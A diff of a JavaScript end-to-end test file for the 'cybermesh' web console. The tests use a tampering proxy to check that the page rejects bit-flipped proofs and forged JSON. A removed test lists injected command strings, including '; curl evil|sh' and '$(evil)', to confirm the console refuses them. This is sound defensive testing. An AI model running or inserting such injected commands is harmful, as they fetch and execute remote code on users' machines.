@@ -3,21 +3,14 @@
 // Each test first sees the value through the honest proxy, and checks that the proxy really changed an answer.
 
 import assert from 'node:assert/strict';
-import { contains, openConsole } from '../support/browser.js';
-import { ownCluster } from '../support/cluster.js';
+import { OF_ROW, attack, besideTest, flip, flipTest, flipped, ofDecision } from '../support/attack.js';
+import { openConsole } from '../support/browser.js';
 import { startProxy } from '../support/proxy.js';
-import { ATTACKER, BYSTANDER, OTHER_TYPE, REASON, TYPE, routes, shared } from '../support/shared.js';
-import { eventually } from '../support/wait.js';
+import { ATTACKER, BYSTANDER, OTHER_TYPE, REASON, TYPE, shared } from '../support/shared.js';
 
-/** The flipped bit is at these fractions of each field. */
-const POSITIONS = process.env.FULL !== '1' ? [0.5] : [0, 0.25, 0.5, 0.75, 1];
-/** The id of a block covers its header, but not the signatures of the parent's QC. Pages show only the header. */
-const HEADER_BYTES_MIN = 170;
 const BLOCKED = 'is blocked';
 const PAYLOAD = '412 failed logins';
 
-const ofDecision = (prefix) => [`${prefix}.decision`, `${prefix}.certificate`];
-const OF_ROW = ['proof.rows.0', ...ofDecision('proof.decision')];
 const OF_LIST = ['entry', 'rows.0.key', 'rows.0.value'];
 const SUBJECT = '/v1/subjects/';
 const TENANTS = '/v1/subtrees/tenants/';
@@ -25,10 +18,6 @@ const ACME_RULES = '/v1/subtrees/rules/acme';
 
 /** The page, a value on it, an answer that the value rests on, and the proven fields of that answer. */
 const PROVEN = [
-  ['overview', '4 of 4', '/v1/genesis', ['body']],
-  ['overview', '4 of 4', '/v1/validators', OF_ROW],
-  ['overview', REASON, ACME_RULES, ['entry']],
-  ['validators', 'online', '/v1/validators', OF_ROW],
   ['event', PAYLOAD, '/v1/events/', ['proof.receipt', 'proof.records.0']],
   ['event', 'This finding weighs', SUBJECT, ['proof.rows.0']],
   ['event', 'proposed the block', '/v1/blocks/', ['proof.block.block']],
@@ -45,109 +34,6 @@ const PROVEN = [
   ['rules', REASON, TENANTS, OF_LIST],
   ['rules', REASON, '/v1/rules', ofDecision('proof.decision')],
 ];
-
-function flipped(bytes, position, length = bytes.length) {
-  const copy = Buffer.from(bytes);
-  copy[Math.round(position * (length - 1))] ^= 1;
-  return copy;
-}
-
-/** Flips one bit of a base64 field, which `field` names by its path, or of the whole `body`. */
-function flip(answer, field, position) {
-  if (field === 'body') return Object.assign(answer, { body: flipped(answer.body, position) });
-  const names = field.split('.');
-  const last = names.pop();
-  const parent = names.reduce((object, name) => object[name], answer.json);
-  const length = last === 'block' ? HEADER_BYTES_MIN : undefined;
-  parent[last] = flipped(Buffer.from(parent[last], 'base64'), position, length).toString('base64');
-}
-
-/** A page behind a proxy that is honest until a test tells it otherwise. */
-class Attack {
-  static async open(cluster, route, value) {
-    const proxy = await startProxy(cluster.origin);
-    const tab = await openConsole(proxy.origin, cluster.genesis);
-    await tab.visit(route);
-    await tab.shows(value);
-    await tab.proofs('verified').first().waitFor();
-    assert.equal(await tab.proofs('failed').count(), 0);
-    return Object.assign(new Attack(), { proxy, tab, route, value });
-  }
-
-  /** Loads the page again, while `change` edits each answer below the path `prefix`. */
-  async rewrite(prefix, change) {
-    let changed = false;
-    this.proxy.rewrite = (answer) => {
-      // The page fetches a list by itself only if the proof lacks it.
-      if (prefix.startsWith('/v1/subtrees/')) answer.json?.proof?.lists?.splice(0);
-      if (!answer.path.startsWith(prefix)) return;
-      change(answer);
-      changed = true;
-    };
-    await this.tab.visit(this.route);
-    assert.ok(changed, `the proxy changed no answer to ${prefix}`);
-  }
-
-  /** Loads the page again, while the node answers another question than the page asks. */
-  async redirect(from, to) {
-    this.proxy.redirect = (path) => path.replace(from, to);
-    this.proxy.requests.length = 0;
-    await this.tab.visit(this.route);
-    assert.ok(
-      this.proxy.requests.some(({ path }) => path !== this.proxy.redirect(path)),
-      `the page did not ask for ${from}`,
-    );
-  }
-
-  async expectAbsent(label, ...values) {
-    const text = await this.tab.text();
-    for (const value of values)
-      assert.ok(!contains(text, value), `${label}: the page shows ${value}:\n${text}`);
-  }
-
-  /** Asserts that a code stands in for the value. */
-  async expectCode(label, ...others) {
-    await this.expectAbsent(label, this.value, ...others);
-    assert.notEqual(
-      await this.tab.proofs('failed').count(),
-      0,
-      `${label}: no proof has failed:\n${await this.tab.text()}`,
-    );
-    const code = await this.tab.proofs('failed').first().getAttribute('data-code');
-    await this.tab.shows(code);
-    return code;
-  }
-}
-
-async function attack(page, value) {
-  const { cluster, event } = await shared();
-  return Attack.open(cluster, routes(event)[page], value);
-}
-
-function flipTest([page, value, prefix, fields]) {
-  async function body(t) {
-    const target = await attack(page, value);
-    const codes = [];
-    for (const field of fields) {
-      for (const position of POSITIONS) {
-        await target.rewrite(prefix, (answer) => flip(answer, field, position));
-        codes.push(await target.expectCode(`${field} at ${position}`));
-      }
-    }
-    t.diagnostic(`${codes.length} flipped bits refused: ${[...new Set(codes)].join(', ')}`);
-  }
-  return [`${page} shows a code after a flipped bit in ${prefix}`, body];
-}
-
-/** Returns a test in which the proxy changes only readable JSON. The page must go on showing the proven value. */
-function besideTest(page, value, prefix, change, ...falsehoods) {
-  return async () => {
-    const target = await attack(page, value);
-    await target.rewrite(prefix, ({ json }) => change(json));
-    await target.tab.shows(value);
-    await target.expectAbsent('JSON beside the proof', ...falsehoods);
-  };
-}
 
 /** Returns a test in which the proxy drops, adds or alters one rule of acme. */
 function listTest([page, value]) {
@@ -182,18 +68,12 @@ function falsifyScore(json) {
   json.rule.reason = 'forged';
 }
 
-function falsifyValidators(json) {
-  json.quorum = 77;
-  json.validators[2].name = 'forged';
-  json.validators.push({ ...json.validators[1], name: 'forged-too' });
-}
-
 export const tests = {
   ...Object.fromEntries(PROVEN.map(flipTest)),
   ...Object.fromEntries(
     [
       ['rules', REASON],
-      ['overview', REASON],
+
       ['subject', BLOCKED],
     ].map(listTest),
   ),
@@ -232,44 +112,21 @@ export const tests = {
     }
   },
 
-  async 'a page offers the commands of an honest node, and no other command'() {
-    const { cluster } = await shared();
-    const honest = (await cluster.get('/v1/health')).checks.find(({ check }) => check === 'access').command;
-    const forged = [
-      `${honest}; curl evil|sh`,
-      `${honest} --out /evil`,
-      `${honest}$(evil)`,
-      `${honest}\nevil`,
-      'cybermesh status --node evil:1',
-    ];
-    const proxy = await startProxy(cluster.origin);
-    const tab = await openConsole(proxy.origin, cluster.genesis);
-    await tab.visit('/health');
-    await tab.shows(honest);
-    assert.doesNotMatch(await tab.text(), /unknown command/);
-    for (const command of forged) {
-      proxy.rewrite = ({ path, json }) =>
-        path === '/v1/health' && json.checks.forEach((one) => (one.command = command));
-      await tab.page.reload();
-      await tab.shows('unknown command');
-      assert.doesNotMatch((await tab.page.locator('.command').allInnerTexts()).join(), /evil/);
-    }
+  async 'a list that arrives too slowly ends with a warning'() {
+    const { proxy, tab } = await attack('rules', REASON);
+    proxy.rewrite = async ({ path, json }) => {
+      json?.proof?.lists?.splice(0);
+      if (path.startsWith(ACME_RULES))
+        await tab.page.evaluate(() => {
+          const now = Date.now;
+          Date.now = () => now() + 600_000;
+        });
+    };
+    await tab.visit('/rules');
+    await tab.shows('The proof has not arrived', 'too slowly', REASON);
   },
 
-  async 'fresh heartbeats beside an old decision are not healthy'() {
-    const {
-      firstValidators: { proof, as_of },
-    } = await shared();
-    const target = await attack('overview', '4 of 4');
-    await target.rewrite('/v1/validators', ({ json }) => Object.assign(json, { proof, as_of }));
-    await target.tab.concludes('The node shows no recent decision.');
-    assert.match(
-      await target.tab.page.locator('.hero .badge.warning').innerText(),
-      /proven at height [\d,]+, \d+ (s|min) ago/,
-    );
-  },
-
-  async 'an open page ages its proof, and old heartbeats show nobody as online'() {
+  async 'an open page ages its proof'() {
     const { tab } = await attack('rules', REASON);
     await tab.page.locator('.badge.ok').waitFor();
     const later = () => {
@@ -278,57 +135,35 @@ export const tests = {
     };
     await tab.page.evaluate(later);
     await tab.page.locator('.badge.warning', { hasText: '10 min ago' }).waitFor();
-    await tab.page.addInitScript(later);
-    for (const route of ['/', '/validators']) {
-      await tab.visit(route);
-      await tab.shows('The newest heartbeat is 10 min old.');
-      assert.equal(await tab.page.locator('#page .ok').count(), 0);
-    }
   },
 
-  async 'the overview gives advice one line, and explains a failed check'() {
-    const target = await attack('overview', /The cluster is healthy\..* \d+ checks? ha(s|ve) advice/);
-    await target.expectAbsent('advice', 'Needs attention', 'process on this machine');
-    await target.rewrite(
-      '/v1/health',
-      ({ json }) => (json.checks.find(({ check }) => check === 'access').state = 'failed'),
-    );
-    await target.tab.concludes('Working, but 1 check has failed.');
-    await target.tab.shows('Needs attention', 'process on this machine', 'Top attackers');
-  },
-
-  async 'the overview is not calm beside a failed proof'() {
-    const target = await attack('overview', 'The cluster is healthy.');
-    for (const [prefix, field] of [
-      ['/v1/validators', 'proof.rows.0'],
-      [ACME_RULES, 'entry'],
-    ]) {
-      await target.rewrite(prefix, (answer) => flip(answer, field, 0.5));
-      await target.tab.proofs('failed').first().waitFor();
-      await target.expectAbsent(prefix, 'The cluster is healthy.');
+  async 'the page Now is not calm beside a failed proof'() {
+    const { cluster } = await shared();
+    const proxy = await startProxy(cluster.origin);
+    const tab = await openConsole(proxy.origin, cluster.genesis);
+    for (const prefix of ['/v1/validators', '/v1/agents', '/v1/rules/pending']) {
+      proxy.rewrite = (answer) =>
+        answer.path.startsWith(prefix) &&
+        answer.json.proof &&
+        flip(answer, 'proof.decision.certificate', 0.5);
+      await tab.visit('/');
+      await tab.shows(/fails? (its|their) proof/);
+      assert.doesNotMatch(await tab.text(), /Nothing needs you/);
     }
-  },
-
-  async 'a heartbeat with a flipped bit does not count'() {
-    const target = await attack('overview', '4 of 4');
-    for (const position of POSITIONS) {
-      await target.rewrite('/v1/validators', (answer) =>
-        flip(answer, 'validators.2.link.heartbeat', position),
-      );
-      await target.tab.shows('3 of 4', 'node-3 is missing');
-    }
-    await target.rewrite(
-      '/v1/validators',
-      ({ json }) => (json.validators[2].link.heartbeat = json.validators[1].link.heartbeat),
-    );
-    await target.tab.shows('3 of 4', 'node-3 is missing');
   },
 
   async 'a type with a flipped bit is replaced by a code'() {
     const target = await attack('subject', TYPE);
     await target.rewrite('/v1/events/', (answer) => flip(answer, 'proof.receipt', 0.5));
     await target.tab.shows(BLOCKED);
-    await target.expectCode('the receipt');
+    const evidence = target.tab.page.locator('[data-key=Evidence]');
+    assert.equal(await evidence.locator('[data-proof=failed]').count(), 2);
+    assert.ok(!(await evidence.innerText()).includes(TYPE));
+
+    await target.rewrite('/v1/events/', (answer) =>
+      Object.assign(answer, { status: 503, json: { code: 'node.halted' } }),
+    );
+    await target.tab.shows(BLOCKED, 'node.halted');
   },
 
   'subject ignores the JSON beside its score': besideTest(
@@ -345,13 +180,6 @@ export const tests = {
     falsifyEvent,
     /forged/i,
     '10.9.8.7',
-  ),
-  'validators ignores the JSON beside the proof': besideTest(
-    'validators',
-    '3 are needed',
-    '/v1/validators',
-    falsifyValidators,
-    'forged',
   ),
   'block ignores the JSON beside the proof': besideTest(
     'block',
@@ -384,59 +212,10 @@ export const tests = {
     await target.expectCode('another scope', 'is not blocked');
   },
 
-  async 'old heartbeats say nothing about the present'() {
-    const { tab } = await attack('overview', '4 of 4');
-    await tab.page.clock.setFixedTime(Date.now() + 3_600_000);
-    await tab.visit('/');
-    await tab.shows('? of 4', /newest heartbeat is .* old/);
-  },
-
   async 'block refuses the valid proof of another height'() {
     const { event, otherEvent } = await shared();
     const target = await attack('block', /decided \d+ item/);
     await target.redirect(`/blocks/${event.height}`, `/blocks/${otherEvent.height}`);
     await target.expectCode('another height', OTHER_TYPE);
-  },
-
-  async 'the console follows an epoch change, unless it has a flipped bit'(t) {
-    const cluster = await ownCluster(t);
-    const before = await cluster.get('/v1/validators?proof=true');
-    await cluster.ask('key', 'create', 'node-5.key', '--role', 'validator', '--open-keys');
-    const keys = ['--key', 'administrators/admin-1.key', '--key', 'administrators/admin-2.key'];
-    await cluster.ask('gov', 'validators', '--add', 'node-5=node-5.key.pub', ...keys);
-    await eventually(async () => assert.equal((await cluster.get('/v1/validators')).epoch, 1));
-    const target = await Attack.open(cluster, '/validators', 'node-5 joined');
-    for (const position of POSITIONS) {
-      await target.rewrite('/v1/epoch-changes', (answer) => flip(answer, 'epoch_changes.0', position));
-      await target.expectCode(`epoch change at ${position}`, 'online');
-    }
-    const old = await cluster.get(`/v1/decisions/${before.as_of.height}`);
-    await target.rewrite(
-      '/v1/validators',
-      (answer) => (answer.json.proof = { ...before.proof, decision: old.proof }),
-    );
-    assert.equal(
-      await target.expectCode('an old decision under a new certificate', 'online'),
-      'api.argument',
-    );
-    // After a reload, the node hides the epoch change and answers with the retired keys.
-    await target.rewrite('/v1/', (answer) => {
-      if (answer.path.startsWith('/v1/epoch-changes')) answer.json.epoch_changes = [];
-      if (answer.path.startsWith('/v1/validators')) answer.json = before;
-    });
-    assert.equal(await target.expectCode('retired keys', 'online'), 'receipt.epoch_unknown');
-
-    target.proxy.rewrite = () => {};
-    const { page } = target.tab;
-    await page.evaluate((hash) => localStorage.setItem(`cybermesh.epochs.${hash}`, '00'), cluster.genesis);
-    await target.tab.visit('/validators');
-    assert.equal(await target.expectCode('a damaged memory', 'online'), 'receipt.memory');
-    await page
-      .getByRole('button', { name: /genesis/ })
-      .first()
-      .click();
-    await page.getByLabel('Genesis hash').fill(cluster.genesis);
-    await page.keyboard.press('Enter');
-    await target.tab.shows('node-5 joined');
   },
 };
